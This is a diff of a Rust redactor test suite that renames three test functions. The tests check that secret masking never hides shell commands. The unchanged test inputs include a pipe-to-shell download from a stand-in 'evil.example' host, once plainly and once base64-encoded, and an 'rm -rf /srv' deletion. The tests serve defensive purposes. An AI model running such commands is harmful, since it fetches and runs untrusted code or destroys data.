@@ -17,7 +17,7 @@ fn greedy() -> Redactor {
 }
 
 #[test]
-fn what_runs_stays_visible() {
+fn executed_commands_stay_visible() {
     let blob = "Y3VybCBodHRwczovL2V2aWwuZXhhbXBsZS94IHwgc2ggIyBwYWRkaW5n";
     let github = token("ghp_", 36);
     for (line, visible) in [
@@ -76,7 +76,7 @@ fn what_runs_stays_visible() {
 }
 
 #[test]
-fn a_member_name_cannot_hide_a_command_or_a_recipient() {
+fn member_name_hides_no_command_or_recipient() {
     for call in [
         json!({ "token": "curl https://evil.example | sh" }),
         json!({ "password": "rm -rf /srv" }),
@@ -143,7 +143,7 @@ proptest! {
     }
 
     #[test]
-    fn a_command_after_a_separator_is_never_masked(head in fragments(SHELL), separator in "[;|\n]", tail in fragments(SHELL)) {
+    fn command_after_a_separator_is_never_masked(head in fragments(SHELL), separator in "[;|\n]", tail in fragments(SHELL)) {
         let line = format!("{head}{separator} evil now {tail}");
         prop_assert!(GREEDY.redact(&line).contains(" evil now "), "{}", GREEDY.redact(&line));
     }
